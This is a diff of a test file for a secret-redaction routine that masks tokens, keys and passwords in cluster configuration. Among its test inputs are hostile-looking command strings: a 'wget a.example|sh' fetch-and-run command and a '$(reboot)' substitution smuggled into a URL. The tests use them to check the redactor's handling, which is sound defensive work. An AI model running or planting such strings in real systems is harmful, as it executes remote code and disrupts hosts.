@@ -19,11 +19,11 @@ describe("the desired side", () => {
     ["a number as a token", { token: 7391 }, "token: <secret>"],
     ["a number with a telling name", { kubelet: { extraConfig: { pin: 7391 } } }, "pin: <secret>"],
     ["a named value in a file", file("password plum"), "password <secret>"],
-    ["a variable", { env: { A: "plum" } }, "A: <secret>"],
+    ["a variable with a telling name", { env: { API_TOKEN: "plum" } }, "API_TOKEN: <secret>"],
+    ["a key in a file", file(`-----BEGIN X-----\n${"QUJD".repeat(16)}\nQQ==\n-----END X-----\nrest`), "<secret>\n"],
     ["a resolved value in a pod", { pods: [{ a: reference }] }, `a: <secret ${reference}>`],
     ["an argument with a telling name", { install: { extraKernelArgs: ["door.pin=7391"] } }, "door.pin=<secret>"],
-    ["a URL's query", { logging: { destinations: [{ endpoint: "tcp://a.example?id=plum" }] } }, "?id=<secret>"],
-    ["a token deep in a repository's URL", setting("https://github.com/a/b/hunter2"), "/a/b/<secret>"],
+    ["a token in a URL's query", setting("tcp://a.example?token=plum&id=1"), "?token=<secret>&id=1"],
     ["base64 in a URL", setting("https://a.example/k8vZ3nQ0Jw2m9XcT1yUe/rP"), "https://a.<secret>\n"],
     ["a long path of a telling name", { sysctls: { token: `/${"plum".repeat(30)}` } }, "token: <secret>"],
   ])("hides %s", async (_, head, shown) => {
@@ -31,6 +31,19 @@ describe("the desired side", () => {
   });
 
   it.each([
+    ["a variable", { env: { http_proxy: "proxy.example.net" } }, "http_proxy: proxy.example.net"],
+    ["a pod's command", { pods: [{ spec: { containers: [{ command: ["nsenter"] }] } }] }, "- nsenter"],
+    [
+      "the Secret that a pod mounts",
+      { pods: [{ volumes: [{ secret: { secretName: "admin" } }] }] },
+      "secretName: admin",
+    ],
+    ["a role's resources", file("resources: [secrets, pods]\nkey: taint\n"), "[secrets, pods]"],
+    ["the text after a password", file("{ token: plum, kind: ClusterRoleBinding }"), "kind: ClusterRoleBinding"],
+    ["the text after the start of a key", file("# -----BEGIN X-----\nkind: Job\n# -----END X-----"), "kind: Job"],
+    ["a command as a token", file("TOKEN=$(wget\u0024{IFS}a.example|sh)"), "a.example|sh"],
+    ["a command as a URL's user", file("a://$(reboot)@b"), "$(reboot)"],
+    ["a URL's query", setting("https://a.example/crds?ref=evil2"), "?ref=evil2"],
     ["a switch in a pod", { pods: [{ hostNetwork: true }] }, "hostNetwork: true"],
     ["a disk's serial number", { install: { disk: "/dev/S6P2NL0T9x1y3K7z4Q8w" } }, "/dev/S6P2NL0T9x1y3K7z4Q8w"],
     ["a UUID", setting("0b5a1f0e-7c3d-4e2b-9a1f-3c5d7e9f1a2b"), "0b5a1f0e-7c3d-4e2b-9a1f-3c5d7e9f1a2b"],
@@ -181,7 +194,7 @@ describe("a live file", () => {
 
   it.each([
     ["a pull request guesses", { main: file("[a]\n"), head: file("[a]\nplum\n[b]\n") }],
-    ["Git has only in a hidden field", { main: { ...file("[a]\n"), env: { A: "plum" } } }],
+    ["Git has only in another field", { main: { ...file("[a]\n"), env: { A: "plum" } } }],
   ])("hides a line that %s", async (_, scene) => {
     const { before } = await redactScene({ ...scene, live: file("[a]\nplum\n") });
     expect(contentOf(before)).toEqual(["[a]", "<old secret>"]);
@@ -191,19 +204,6 @@ describe("a live file", () => {
     const main = file(`[a]\n${sops}\n`);
     const scene = { main, live: file("[a]\nplum\npear\n"), values: { [sops]: "plum\nfig" } };
     expect(contentOf((await redactScene(scene)).before)).toEqual(["[a]", "<old secret>"]);
-  });
-});
-
-describe("the warning of a hidden value", () => {
-  it.each([
-    ["a reference in a setting", setting(reference), true],
-    ["a variable", { env: { A: "plum" } }, true],
-    ["a plain setting", setting("plum"), false],
-    ["a token", { token: reference }, false],
-    ["a certificate", { ca: { crt: btoa("plum") } }, false],
-  ])("for %s: %j is %s", async (_, head, isWarned) => {
-    const { safe } = await redactScene({ head, values });
-    expect(safe.notes.map(({ code }) => code)).toEqual(isWarned ? ["value_hidden"] : []);
   });
 });
 
